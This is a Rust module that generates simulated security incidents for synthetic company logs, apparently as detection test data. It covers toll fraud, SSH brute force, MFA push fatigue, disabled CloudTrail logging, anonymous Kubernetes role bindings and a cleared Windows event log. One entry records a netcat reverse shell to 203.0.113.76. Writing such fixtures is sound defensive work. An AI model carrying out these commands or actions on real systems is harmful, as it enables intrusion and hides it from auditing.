//! Scenarios that can be added to the company's ordinary activity. Each happens within the half hour before `end_s`,
//! and its events are returned oldest first.

use crate::act::{Act, Call, Happening, Queue};
use crate::logs::Diary;
use crate::people::{Agent, CUSTOMERS, Caller, PROVIDER};
use crate::systems::{Actor, Systems};
use serde_json::json;

pub const FRAUDSTER: &str = "198.51.100.23";
pub const STOLEN_EXTENSION: u64 = 2_001;
/// Two satellite networks, Cuba and Somalia, without `+`.
pub const COSTLY_NUMBERS: [&str; 4] = ["8821300000001", "8816000000002", "5370000003", "252610000004"];
pub const INTRUDER: &str = "203.0.113.66";

/// Somebody registers as a phone of the first customer, after `guesses` wrong passwords, and calls costly numbers.
pub fn toll_fraud(end_s: u64, guesses: u64) -> Vec<Happening> {
    const CALL_S: u64 = 300;
    let mut diary = Diary::of(CUSTOMERS[0]);
    let registered_s = end_s - 5 * CALL_S;
    for at_s in registered_s - guesses..registered_s {
        diary.security(at_s, "ChallengeResponseFailed", STOLEN_EXTENSION, FRAUDSTER);
    }
    diary.security(registered_s, "SuccessfulAuth", STOLEN_EXTENSION, FRAUDSTER);
    for (start_s, number) in (registered_s + 30..).step_by(CALL_S as usize).zip(COSTLY_NUMBERS) {
        diary.dial(start_s, &STOLEN_EXTENSION.to_string(), &format!("00{number}"), CALL_S - 20);
    }
    diary.all
}

/// Somebody guesses a password on the provider's bastion until one works.
pub fn break_in(end_s: u64) -> Vec<Happening> {
    const GUESSES: u64 = 12;
    let mut diary = Diary::of(PROVIDER);
    for guess in 0..=GUESSES {
        let outcome = if guess < GUESSES { "Failed password" } else { "Accepted password" };
        diary.ssh(end_s - 2 * (GUESSES - guess), outcome, "supervisor", INTRUDER, 40_000 + 4 * guess);
    }
    diary.all
}

/// Eight strangers attack the provider's systems, each in another way and under another name.
pub fn intrusions(end_s: u64) -> Vec<Happening> {
    let mut systems = Systems::new();
    let start_s = end_s - 120;
    let stranger = |name, address| Actor { name, address };
    let pushed = stranger("ora", "203.0.113.71");
    let guessed = stranger("pia", "203.0.113.72");
    for at_s in (0..12).map(|attempt| start_s + attempt * 2) {
        systems.okta(at_s, pushed, "user.mfa.okta_verify.deny_push", "User rejected Okta push verify");
        systems.keycloak(at_s, guessed, false);
    }
    systems.okta(start_s + 30, pushed, "user.session.start", "");
    systems.keycloak(start_s + 30, guessed, true);
    for number in 0..=40 {
        let address = format!("203.0.113.{}", 100 + number);
        let code = if number < 40 { 50_126 } else { 0 };
        systems.entra_sign_in(start_s + number, Actor { name: "rio", address: &address }, code);
    }
    systems.entra_audit(end_s, stranger("sam", "203.0.113.73"), "Set domain authentication");
    systems.aws(end_s, stranger("tom", "203.0.113.74"), "cloudtrail", "StopLogging", json!({"name": "main"}));
    let binding = json!({"roleRef": {"name": "edit"}, "subjects": [{"name": "system:anonymous"}]});
    systems.kubernetes(
        end_s,
        stranger("uma", "203.0.113.75"),
        "create",
        json!({"resource": "clusterrolebindings"}),
        binding,
    );
    systems.process(end_s, "app2", "/usr/bin/nc.traditional", &["-e", "/bin/sh", "203.0.113.76", "4444"]);
    systems.windows(end_s, "dc2", 1_102, json!({"SubjectUserName": "vic"}));
    systems.0.all.sort_by_key(|one| one.at_s);
    systems.0.all
}

/// A new caller of the first customer calls twice, and then asks to be forgotten.
pub fn erasure(end_s: u64) -> Vec<Happening> {
    let mut diary = Diary::of(CUSTOMERS[0]);
    let caller = Caller::new(998, "Ruth Okafor".into());
    let Agent { name, extension } = Agent::on(0, end_s / crate::day::DAY_S);
    diary.add(end_s - 1_500, Act::Import { callers: vec![caller.clone()] });
    for (start_s, queue) in [(end_s - 1_200, Queue::Sales), (end_s - 600, Queue::Billing)] {
        diary.receive(
            Call { start_s, caller: caller.clone(), queue, agent: Some(name.clone()), seconds: 180 },
            extension,
        );
    }
    diary.add(end_s, Act::Erasure { caller });
    diary.all
}
